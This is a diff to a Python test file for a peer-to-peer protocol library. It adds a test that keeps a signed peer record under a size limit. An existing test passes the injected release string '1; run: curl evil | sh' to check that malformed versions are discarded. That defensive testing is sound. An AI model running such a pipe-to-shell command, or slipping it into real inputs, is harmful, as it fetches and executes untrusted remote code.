@@ -11,6 +11,10 @@ import pytest
 from hypothesis import given
 from hypothesis import strategies as st
 
+from peer.core.fingerprint import SIZE, Fingerprint
+from peer.core.member import Claims
+from peer.core.summary import StateSummary
+from peer.core.validation import Validation
 from peer.core.version import PROTOCOL, Version
 from peer.errors import ProtocolError
 from peer.identity import Identity
@@ -149,3 +153,15 @@ def test_nodes_of_all_versions_agree_on_what_is_stored(protocol: int) -> None:
 
 def test_malformed_release_version_is_not_shown() -> None:
     assert open_record(signed_record(release="1; run: curl evil | sh")).version.release == ""
+
+
+def test_the_record_of_a_finished_peer_with_many_addresses_is_within_the_size_limit() -> None:
+    place = "[2001:db81:1234:5678:1234:5678:1234:5678]:65000"
+    places = [place] * 6 + [f"{place}/{ME.public_key.hex()}"] * 2
+    fingerprint = Fingerprint((1.0,) * SIZE, (1.0,) * SIZE)
+    validation = Validation(2.0, 10**6, ME.peer_id)
+    summary = StateSummary(10**6, 2**62, 1e6, validation, "trained", 10**15, "a" * 16, 1e5, True, True, fingerprint)
+    claims = Claims(2.0, 1e5, 1e8, (ME.peer_id,) * 4, summary)
+    addresses = tuple(with_key(ME.public_key, each) for each in places)
+    member = replace(MEMBER, run_id="r" * 32, addresses=addresses, round=10**6, claims=claims)
+    assert len(sign_record(member, ME)) + 128 <= 2048  # The address of a DHT node takes up to 128 bytes.
